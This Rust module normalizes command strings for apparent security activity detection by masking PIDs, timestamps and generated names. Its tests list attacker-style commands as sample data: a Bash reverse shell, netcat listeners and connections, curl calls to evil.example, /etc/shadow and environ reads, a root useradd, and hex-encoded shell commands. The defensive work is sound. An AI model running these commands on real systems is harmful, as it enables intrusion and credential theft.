//! Normalizes strings by masking the parts that vary each time an activity repeats.
//!
//! Timestamps, PIDs, generated names and incidental numbers are masked, while stable names are
//! kept. `web-1` and `web-2` are different hosts, but `/proc/12/environ` and `/proc/977/environ`
//! are equivalent.

use std::borrow::Cow;
use std::ops::Range;
use std::sync::LazyLock;

use regex::Regex;

use super::field_name::{Classification, FieldClass};
use super::resource::without_random_suffix;
use super::{split_at_boundary, truncate};

/// The placeholder for a masked substring.
const WILDCARD: &str = "*";
/// NUL can't appear in a command, so this placeholder never collides with real text.
const HOSTNAME_PLACEHOLDER: &str = "\0";

/// The number of digits in the shortest [`TIMESTAMPS`] match, such as `10:33:53`.
const TIMESTAMP_DIGITS_MIN: usize = 6;

/// Matches a date with or without a time, a time with seconds, or a Unix timestamp.
static TIMESTAMPS: LazyLock<Regex> = LazyLock::new(|| {
    // A date must have both of its separators or neither, so that `CVE-2026-0105` doesn't match.
    let month = "(?:0[1-9]|1[0-2])";
    let day = "(?:0[1-9]|[12][0-9]|3[01])";
    let date = format!("(?:19|20)[0-9]{{2}}(?:{month}{day}|[-_./]{month}[-_./]{day})");
    let time = r"(?:[01][0-9]|2[0-3])[-:._]?[0-5][0-9](?:[-:._]?[0-5][0-9](?:[.,][0-9]+)?)?";
    let zone = r"(?:Z|[+-][0-9]{2}:?[0-9]{2})?";
    let clock = r"(?:[01][0-9]|2[0-3]):[0-5][0-9]:[0-5][0-9](?:[.,][0-9]+)?";
    // A Unix timestamp from 2017 to 2033, in seconds, milliseconds, microseconds or nanoseconds.
    let epoch = r"1[5-9][0-9]{8}(?:[0-9]{3}){0,3}";
    Regex::new(&format!(
        "(?:{date}(?:[-_T]?{time}{zone})?|{clock}{zone}|{epoch})"
    ))
    .expect("valid regex")
});

/// Matches substrings that may be generated on each run: a UUID, the client port in
/// `client->server`, Ansible's `BECOME-SUCCESS-...` marker, or a word long enough to be a hash.
static GENERATED: LazyLock<Regex> = LazyLock::new(|| {
    let uuid = r"[0-9a-fA-F]{8}[-_](?:[0-9a-fA-F]{4}[-_]){3}[0-9a-fA-F]{12}";
    Regex::new(&format!(
        "{uuid}|:[0-9]{{1,5}}->|BECOME-SUCCESS-[a-z]{{32}}|[0-9A-Za-z]{{12,}}"
    ))
    .expect("valid regex")
});

/// Matches five or more digits with optional separators, such as `4711-913269621787359`. These are
/// common in temporary filenames.
static LONG_NUMBERS: LazyLock<Regex> =
    LazyLock::new(|| Regex::new("(?:[0-9*][-._]?){5,}").expect("valid regex"));

/// Splits `text` into words, stripping punctuation.
pub(super) fn words(text: &str) -> impl Iterator<Item = &str> {
    text.split(is_delimiter)
        .map(|word| word.trim_matches([':', '.', '-', '!', '?']))
        .filter(|word| !word.is_empty())
}

fn is_delimiter(character: char) -> bool {
    character.is_whitespace()
        || matches!(
            character,
            '"' | '\''
                | '`'
                | '\\'
                | ';'
                | '|'
                | '&'
                | '<'
                | '>'
                | '('
                | ')'
                | ','
                | '='
                | '['
                | ']'
                | '{'
                | '}'
        )
}

/// Replaces dates and times with [`WILDCARD`].
pub(super) fn mask_timestamps(text: &str) -> Cow<'_, str> {
    if text.bytes().filter(u8::is_ascii_digit).count() < TIMESTAMP_DIGITS_MIN {
        return text.into();
    }

    let continues_number =
        |byte: Option<&u8>| byte.is_some_and(|byte| byte.is_ascii_digit() || *byte == b':');

    let timestamps = TIMESTAMPS.find_iter(text).filter(|candidate| {
        // A match adjacent to a digit or colon is part of a longer number or an address. A trailing
        // colon is fine if the match itself contains no colon, as in `2026-11-23: failed`.
        let before = text.as_bytes()[..candidate.start()].last();
        let after = text
            .as_bytes()
            .get(candidate.end())
            .filter(|byte| **byte != b':' || candidate.as_str().contains(':'));
        !continues_number(before) && !continues_number(after)
    });
    replace_ranges(
        text,
        timestamps.map(|timestamp| timestamp.range()),
        WILDCARD,
    )
}

/// Masks `hostname` wherever it isn't part of a longer word or number.
pub(super) fn mask_hostname<'a>(text: &'a str, hostname: &str) -> Cow<'a, str> {
    let (hostname, _) = super::split_cluster(hostname);
    if hostname.is_empty() || !text.contains(hostname) {
        return text.into();
    }

    let matches = text.match_indices(hostname);
    let names = matches
        .map(|(start, _)| start..start + hostname.len())
        .filter(|name| {
            let (before, after) = surroundings(text, name);
            !before.ends_with(char::is_alphanumeric) && !after.starts_with(char::is_alphanumeric)
        });
    replace_ranges(text, names, HOSTNAME_PLACEHOLDER)
}

/// Returns the text before and after `range`.
fn surroundings<'a>(text: &'a str, range: &Range<usize>) -> (&'a str, &'a str) {
    let (_, after) = split_at_boundary(text, range.end);
    (truncate(text, range.start), after)
}

/// Replaces each range in `text`. The ranges must be sorted and non-empty.
fn replace_ranges<'a>(
    text: &'a str,
    ranges: impl Iterator<Item = Range<usize>>,
    replacement: &str,
) -> Cow<'a, str> {
    let mut result = String::new();
    let mut copied_up_to = 0;
    for range in ranges {
        let (_, unchanged) = split_at_boundary(truncate(text, range.start), copied_up_to);
        result.push_str(unchanged);
        result.push_str(replacement);
        copied_up_to = range.end;
    }

    let is_unchanged = copied_up_to == 0;
    if is_unchanged {
        text.into()
    } else {
        let (_, rest) = split_at_boundary(text, copied_up_to);
        (result + rest).into()
    }
}

/// Masks the volatile parts of `text`.
pub(super) fn normalize(text: &str) -> Cow<'_, str> {
    if is_plain(text) {
        text.into()
    } else {
        mask_volatile_parts(text).into()
    }
}

fn mask_volatile_parts(text: &str) -> String {
    let text = mask_generated(text);
    let text = mask_timestamps(&text);

    // Check paths and numbers word by word. Keep a number if the previous word makes it meaningful,
    // as in `chmod 755`, or if it continues a list such as `105,109,112`, which may be encoded
    // text.
    let mut normalized = String::with_capacity(text.len());
    let mut previous = "";
    for piece in text.split_inclusive(is_delimiter) {
        let word = piece.trim_end_matches(is_delimiter);
        if word.contains('/') {
            push_path(word, &mut normalized);
        } else if is_quantity(word) && !is_meaningful_after(previous) && !normalized.ends_with(',')
        {
            normalized.push_str(WILDCARD);
        } else {
            normalized.push_str(word);
        }
        normalized.push_str(piece.strip_prefix(word).unwrap_or_default());

        if !word.is_empty() {
            previous = piece.trim_end();
        }
    }
    normalized
}

/// Returns `true` if `text` definitely contains nothing to mask. This check lets [`normalize`] skip
/// most field values.
fn is_plain(text: &str) -> bool {
    // Everything that `normalize` masks involves a digit, a hyphen before a generated suffix, or a
    // temporary directory name. The exception is a UUID made only of letters and underscores, hence
    // the length check.
    const UUID_BYTES: usize = 36;
    let has_digit_or_hyphen = text
        .bytes()
        .any(|byte| byte.is_ascii_digit() || byte == b'-');
    let may_be_temporary = || {
        ["tmp", "temp", "shm"]
            .iter()
            .any(|name| text.contains(name))
    };
    !has_digit_or_hyphen && text.len() < UUID_BYTES && !(text.contains('/') && may_be_temporary())
}

/// Masks UUIDs, hashes and client ports, unless the context shows that they are stable names.
fn mask_generated(text: &str) -> Cow<'_, str> {
    let generated = GENERATED.find_iter(text).filter(|candidate| {
        let (before, after) = surroundings(text, &candidate.range());
        !is_stable_name(before, candidate.as_str(), after)
    });
    replace_ranges(text, generated.map(|candidate| candidate.range()), WILDCARD)
}

/// Returns whether a [`GENERATED`] match must be kept because it's a domain label, an identifier
/// such as an account ID, or a long word that isn't a hash.
fn is_stable_name(before: &str, candidate: &str, after: &str) -> bool {
    let is_plain_word =
        candidate.bytes().all(|byte| byte.is_ascii_alphanumeric()) && !is_hash(candidate);
    is_plain_word
        || is_domain_label(before, after)
        || (!candidate.ends_with("->") && introduces_identifier(before))
}

/// Returns whether `word` is a number with an optional fraction and time unit: `5`, `0.5`, `10m`.
fn is_quantity(word: &str) -> bool {
    let number = word.trim_end_matches(['s', 'm', 'h', 'd']);
    let digits = number.bytes().filter(u8::is_ascii_digit).count();
    digits > 0
        && number.len() - digits <= 1
        && number
            .bytes()
            .all(|byte| byte.is_ascii_digit() || byte == b'.')
}

/// Returns whether a number that follows the word `previous` is meaningful, such as a file mode, a
/// port or an option value.
fn is_meaningful_after(previous: &str) -> bool {
    let is_option = previous.starts_with('-')
        && previous.contains(|character: char| character.is_ascii_alphabetic());
    if is_option || previous.ends_with('=') {
        return Classification::for_key(previous).number_class != FieldClass::Volatile;
    }

    let program = previous.rsplit('/').next().unwrap_or_default();
    // The number in `pipe:[4711]` is an inode, not a port.
    let is_host = !previous.ends_with('[')
        && !previous.contains('/')
        && previous.contains(['.', ':'])
        && !is_quantity(previous);
    is_host
        || (!previous.contains('/') && introduces_identifier(previous))
        || matches!(
            program,
            "localhost" | "chmod" | "chown" | "chgrp" | "umask" | "su" | "allow" | "deny" | "port"
        )
}

/// Returns whether `before` ends with a word that introduces an ID, as in `/subscriptions/` or
/// `customer `.
fn introduces_identifier(before: &str) -> bool {
    let before = before.trim_end_matches(|character: char| !character.is_alphanumeric());
    let name = before
        .rsplit(|character: char| !character.is_alphanumeric())
        .next()
        .unwrap_or_default();
    Classification::for_key(name.strip_suffix('s').unwrap_or(name)).number_class
        == FieldClass::Identifier
}

/// Returns whether the context marks a value as the first label of a domain name with at least
/// three labels. For example, this is true of a value between `https://` and `.eu.example.org`.
fn is_domain_label(before: &str, after: &str) -> bool {
    if before.ends_with(['/', '-', '_', '.']) && !before.ends_with("//") {
        return false;
    }

    let is_label_char = |character: char| character.is_ascii_alphanumeric() || character == '-';
    let next = after
        .strip_prefix('.')
        .map(|rest| rest.trim_start_matches(is_label_char));
    next.is_some_and(|rest| {
        rest.strip_prefix('.')
            .is_some_and(|rest| rest.starts_with(is_label_char))
    })
}

/// Appends `path` to `normalized`, masking generated names and the kernel-assigned numbers under
/// `/proc` and `/dev`. More kinds of names count as generated inside a temporary directory.
fn push_path(path: &str, normalized: &mut String) {
    let mut in_proc_pid = false;
    let mut in_dev = false;
    let mut in_temp_dir = false;
    let mut parent = "";

    for (index, name) in path.split('/').enumerate() {
        if index > 0 {
            normalized.push('/');
        }

        let is_number = !name.is_empty() && name.bytes().all(|byte| byte.is_ascii_digit());
        let is_pid_or_fd_position =
            parent == "proc" || (in_proc_pid && matches!(parent, "task" | "fd" | "fdinfo"));
        if is_number && (is_pid_or_fd_position || in_dev || in_temp_dir) {
            normalized.push_str(WILDCARD);
        } else if let Some(stem) = temp_name_stem(name, in_temp_dir) {
            normalized.push_str(stem);
            normalized.push_str(WILDCARD);
        } else if in_temp_dir {
            normalized.push_str(&LONG_NUMBERS.replace_all(name, WILDCARD));
        } else {
            normalized.push_str(without_random_suffix(name).unwrap_or(name));
        }

        // Update the flags for the next component. `/proc/977/root` is the process's root
        // directory, so whatever follows is a new path.
        let is_process_root = in_proc_pid && name == "root";
        in_proc_pid = if parent == "proc" {
            // `self` and `thread-self` are PID aliases.
            is_number || name.ends_with("self")
        } else {
            in_proc_pid && !is_process_root
        };
        // Keep the host and port in Bash's `/dev/tcp/HOST/PORT`.
        in_dev = (in_dev || (parent.is_empty() && name == "dev")) && !matches!(name, "tcp" | "udp");
        parent = if is_process_root { "" } else { name };
        in_temp_dir |= name.ends_with("tmp") || name.ends_with("temp") || name == "shm";
    }
}

/// Returns the stem (the fixed prefix) of a name generated by `mktemp` or a similar tool. Examples
/// of such names are `tmp.aB3xY9`, `tmpk3_x9qzw`, `ssh-Zq81pLx` and `agent.977`.
fn temp_name_stem(name: &str, in_temp_dir: bool) -> Option<&str> {
    // Recognize `mktemp` names, which have six or more random characters, in any directory.
    if name
        .strip_prefix("tmp.")
        .is_some_and(|rest| rest.len() >= 6)
    {
        return Some("tmp.");
    }
    if !in_temp_dir {
        return None;
    }

    // Python's `tempfile` appends eight characters to `tmp`.
    if name.len() == "tmp".len() + 8 && name.starts_with("tmp") {
        return Some("tmp");
    }

    // Some names, such as `agent.977`, end with a PID. Only short PIDs are handled here, because
    // the caller masks numbers with five or more digits in a temporary directory.
    let stem = name.trim_end_matches(|character: char| character.is_ascii_digit());
    let digits = name.len() - stem.len();
    if (3..5).contains(&digits)
        && stem.ends_with(['.', '-', '_'])
        && !stem.contains(|character: char| character.is_ascii_digit())
    {
        return Some(stem);
    }

    // Other names end with a separator and random characters. A mixed-case suffix after a dot is
    // assumed to be random, because file extensions aren't mixed case.
    let (prefix, suffix) = name
        .rfind(['.', '-', '_'])
        .map(|at| split_at_boundary(name, at + 1))?;
    let has_inner_capital_after_dot =
        prefix.ends_with('.') && suffix.bytes().skip(1).any(|byte| byte.is_ascii_uppercase());
    let is_mixed_case_after_dot =
        has_inner_capital_after_dot && suffix.bytes().any(|byte| !byte.is_ascii_uppercase());
    (matches!(suffix.len(), 6..=16) && (is_mixed_case_after_dot || is_random(suffix)))
        .then_some(prefix)
}

/// Returns whether character classes alternate too often for a real word. True for `aB3xY9`, but
/// not for `payload1` or `MyFile`.
fn is_random(text: &str) -> bool {
    let char_class = |byte: u8| (byte.is_ascii_lowercase(), byte.is_ascii_digit());
    let changes = text.as_bytes().windows(2).filter(|pair| {
        char_class(pair[0]) != char_class(pair[1])
            && !(pair[0].is_ascii_uppercase() && pair[1].is_ascii_lowercase())
    });
    text.bytes().all(|byte| byte.is_ascii_alphanumeric()) && changes.count() >= 2
}

/// Returns whether `text` is a hex string with the length of a hash or a 12-digit container ID.
/// Decimal numbers don't qualify because they may be account IDs, and hex strings of other lengths
/// may be encoded commands.
fn is_hash(text: &str) -> bool {
    matches!(text.len(), 12 | 16 | 24 | 32 | 40 | 64)
        && text.bytes().all(|byte| byte.is_ascii_hexdigit())
        && text.bytes().any(|byte| byte.is_ascii_digit())
        && text.bytes().any(|byte| byte.is_ascii_alphabetic())
}

#[cfg(test)]
mod tests {
    use proptest::prelude::*;

    use super::*;

    /// Each pair is two runs of the same activity, differing only in incidental numbers,
    /// timestamps, client ports or generated names.
    #[test]
    fn masks_volatile_parts() {
        for (left, right) in [
            ("sleep 5", "sleep 6"),
            ("timeout 10m make", "timeout 0.5h make"),
            ("kill -9 4711", "kill -9 977"),
            ("tail --pid=4711 log", "tail --pid=977 log"),
            ("cat /proc/123/environ", "cat /proc/977/environ"),
            ("/proc/123/task/124/stat", "/proc/977/task/978/stat"),
            ("/proc/1/root/etc/shadow", "/proc/977/root/etc/shadow"),
            (
                "/proc/1/root/proc/12/environ",
                "/proc/977/root/proc/13/environ",
            ),
            ("/proc/123/fd/3", "/proc/977/fd/14"),
            ("/proc/self/fd/3", "/proc/self/fd/14"),
            ("/host/proc/123/fdinfo/3", "/host/proc/977/fdinfo/14"),
            ("/dev/pts/3", "/dev/pts/14"),
            ("/proc/1/root/dev/pts/3", "/proc/1/root/dev/pts/14"),
            ("diff /dev/fd/62 x", "diff /dev/fd/63 x"),
            ("/dev/bus/usb/001/004", "/dev/bus/usb/001/005"),
            ("/tmp/tmp.aB3xY9", "/tmp/tmp.Zq81pL"),
            ("/tmp/tmpk3_x9qzw/a", "/tmp/tmpab12cd34/a"),
            (
                "/tmp/ssh-aB3xY9Zq81pL/agent.123",
                "/tmp/ssh-Q81pLxxY9Zq8/agent.9771",
            ),
            (
                "/tmp/go-build2286495765/b001/exe",
                "/tmp/go-build118649576/b001/exe",
            ),
            (
                "tar -f /backup/db-2026-01-05.tgz",
                "tar -f /backup/db-2026-01-06.tgz",
            ),
            ("/backup/2026/01/05/db", "/backup/2026/02/11/db"),
            ("dump-20260105T080000.sql", "dump-20260106T093001.sql"),
            ("backup20260105.tgz", "backup20260106.tgz"),
            ("at 08:00:00.123", "at 23:59:59.9"),
            ("log-1767600000", "log-1767686400"),
            (
                "run 8d9c4b1e-44a2-4b5c-9f0e-0123456789ab",
                "run 00004b1e-44a2-4b5c-9f0e-0123456789ff",
            ),
            ("/overlay2/5892b41bcf46/diff", "/overlay2/97c9868ea832/diff"),
            (
                "172.17.0.9:43812->10.96.0.1:443 x",
                "172.17.0.9:50000->10.96.0.1:443 x",
            ),
            (
                "/pods/nginx-676b6c5bbc-4xc6t/exec",
                "/pods/nginx-676b6c5bbc-vwjgc/exec",
            ),
            (
                "python3 /root/.ansible/tmp/ansible-tmp-1767600000.2254258-75606-913269621787359/AnsiballZ_command.py",
                "python3 /root/.ansible/tmp/ansible-tmp-1767600001.10587-344-567809384024969/AnsiballZ_command.py",
            ),
            (
                "echo BECOME-SUCCESS-bphxzmnvflrwyvxlcovqdyfqmlpxapbj ; id",
                "echo BECOME-SUCCESS-wtssmuffqhaygrrhmqlsloivrtxamzxq ; id",
            ),
            (
                "sh /jobs/shop@tmp/durable-7c2c4818/script.sh",
                "sh /jobs/shop@tmp/durable-7a28c347/script.sh",
            ),
            (
                "sh /builds/shop/app.tmp/script.877109.sh",
                "sh /builds/shop/app.tmp/script.42662.sh",
            ),
            (
                "vi /tmp/crontab.TOHaRx/crontab",
                "vi /tmp/crontab.AFXOdI/crontab",
            ),
        ] {
            assert_eq!(normalize(left), normalize(right));
        }
    }

    /// Each pair is two different activities: the digits identify a user, host, server port, mode,
    /// object or payload.
    #[test]
    fn keeps_names_and_addresses() {
        for (left, right) in [
            ("su alice1", "su alice2"),
            ("ssh web-1", "ssh web-2"),
            ("ls /home/u1001", "ls /home/u1002"),
            ("ls /srv/customers/4711", "ls /srv/customers/4712"),
            ("ls /home/1001/x", "ls /home/1002/x"),
            ("/proc/977/root/etc/shadow", "/proc/977/root/etc/passwd"),
            ("/proc/977/root/etc/shadow", "/etc/shadow"),
            (
                "/proc/977/root/srv/customers/4711",
                "/proc/977/root/srv/customers/4712",
            ),
            ("/proc/977/cwd/4711", "/proc/977/cwd/4712"),
            ("/proc/self/environ", "/proc/977/environ"),
            ("/proc/977/fd/3", "/proc/977/fdinfo/3"),
            ("/home/alice/dev/4711", "/home/alice/dev/4712"),
            (
                "bash -i >& /dev/tcp/192.0.2.1/443",
                "bash -i >& /dev/tcp/192.0.2.1/4444",
            ),
            ("psql db7", "psql db8"),
            ("ping 10.0.0.1", "ping 10.0.0.2"),
            ("ping 2001:db8::1", "ping 2001:db8::2"),
            ("nc 10.0.0.1 4444", "nc 10.0.0.1 5555"),
            ("nc evil.example 443", "nc evil.example 8443"),
            ("nc -lvnp 4444", "nc -lvnp 5555"),
            (
                "curl http://evil.example:8080/x",
                "curl http://evil.example:8081/x",
            ),
            ("chmod 755 /bin/x", "chmod 4755 /bin/x"),
            ("useradd -u 0 x", "useradd -u 1001 x"),
            ("mode=0644", "mode=0666"),
            ("/tmp/payload1", "/tmp/payload2"),
            (
                "arn:aws:iam::123456789012:role/x",
                "arn:aws:iam::210987654321:role/x",
            ),
            ("docker run app:1.2", "docker run app:1.3"),
            (
                "echo 636174202f6574632f736861646f77 | xxd -r -p",
                "echo 726d202d7266202f6c6f6c6f6c6f6c | xxd -r -p",
            ),
            ("exec(bytes([105,109,112]))", "exec(bytes([114,109,32]))"),
            (
                "curl https://3f2a91bc77de.tunnel.example/x",
                "curl https://8d1b00ac94ef.tunnel.example/x",
            ),
            ("fix CVE-2026-0105", "fix CVE-2026-0106"),
            (
                "terminated i-0123456789abcdef0",
                "terminated i-0fedcba9876543210",
            ),
            ("export of customer 4711", "export of customer 4712"),
            ("su 0", "su 1001"),
            ("ufw allow 22", "ufw allow 4444"),
            (
                "/subscriptions/8d9c4b1e-44a2-4b5c-9f0e-0123456789ab/vm/a",
                "/subscriptions/00004b1e-44a2-4b5c-9f0e-0123456789ff/vm/a",
            ),
        ] {
            assert_ne!(normalize(left), normalize(right));
        }
    }

    proptest! {
        #[test]
        fn masks_pids(left: u32, right: u32, name in "[a-z]{1,8}") {
            // After `su`, for example, the number is a UID.
            prop_assume!(!is_meaningful_after(&format!("/{name}")));
            let text = |pid: u32| normalize(&format!("cat /proc/{pid}/{name} {pid}")).into_owned();
            prop_assert_eq!(text(left), text(right));
        }

        #[test]
        fn different_words_stay_different(left in "[a-z]{1,8}", right in "[a-z]{1,8}", command in "[a-z]{1,8}") {
            prop_assume!(left != right);
            let [left, right] = [left, right].map(|word| format!("{command} {word}"));
            prop_assert_ne!(normalize(&left), normalize(&right));
        }

        #[test]
        fn plain_text_has_nothing_to_mask(text in "(tmp|temp|shm|proc|dev|self|[/._ :>=]|[a-fA-F]{1,8}){0,8}") {
            if is_plain(&text) {
                prop_assert_eq!(mask_volatile_parts(&text), text);
            }
        }
    }
}
